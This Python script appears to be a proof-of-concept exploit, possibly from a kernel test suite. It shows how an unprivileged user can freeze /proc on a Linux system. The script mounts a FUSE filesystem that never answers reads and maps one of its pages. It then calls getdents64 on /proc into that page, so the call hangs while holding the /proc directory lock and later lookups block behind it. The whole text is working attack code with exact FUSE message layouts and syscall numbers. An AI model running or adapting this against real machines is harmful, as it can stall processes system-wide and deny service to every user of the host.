"""A user lists /proc into a file on a FUSE mount of their own, which never answers, and so holds the lock of /proc itself."""
from tools import *
USER, OWN = 54321, "/dev/shm/own"
libc.mmap.restype = ctypes.c_void_p
def serve(device):   # one file, whose reads are never answered
    attributes = lambda node: struct.pack("6Q10I", node, 4096, 0, 0, 0, 0, 0, 0, 0, 0o40755 if node == 1 else 0o100644, 1, 0, 0, 0, 0, 0)
    while True:
        _, code, unique, node = struct.unpack_from("IIQQ", os.read(device, 1 << 21))
        answers = {26: struct.pack("4I2HI", 7, 31, 0, 0, 0, 0, 4096) + bytes(40), 1: struct.pack("4Q2I", 2, 0, 999, 999, 0, 0) + attributes(2),
                   3: struct.pack("Q2I", 999, 0, 0) + attributes(node), 14: struct.pack("Q2I", 0, 1, 0)}
        if code not in (2, 15, 36, 42): os.write(device, struct.pack("IiQ", 16 + len(answers.get(code, b"")), 0 if code in answers else -errno.ENOSYS, unique) + answers.get(code, b""))
def mount_silent_file():
    """Returns its server."""
    os.mkdir(OWN); device = os.open("/dev/fuse", os.O_RDWR)   # the mount is made as fusermount makes it for any user
    assert libc.mount(b"own", OWN.encode(), b"fuse", 6, f"fd={device},rootmode=40000,user_id={USER},group_id={USER}".encode()) == 0
    server = fork(lambda: serve(device), USER); os.close(device)
    return server
def attack():
    folder = os.open("/proc", os.O_RDONLY)
    page = libc.mmap(None, 4096, mmap.PROT_READ | mmap.PROT_WRITE, mmap.MAP_PRIVATE, os.open(OWN + "/file", os.O_RDONLY), ctypes.c_long(0))
    fork(lambda: (time.sleep(0.5), libc.mkdirat(folder, b"x", 0o755)) and 0)   # waits for the lock, and new lookups wait behind it
    libc.syscall(217, folder, ctypes.c_void_p(page), 4096)   # getdents64
def hold_lock_of_proc():
    """Returns the process to kill, for the user to let go."""
    server = mount_silent_file()
    fork(attack, USER)
    time.sleep(2)
    return server
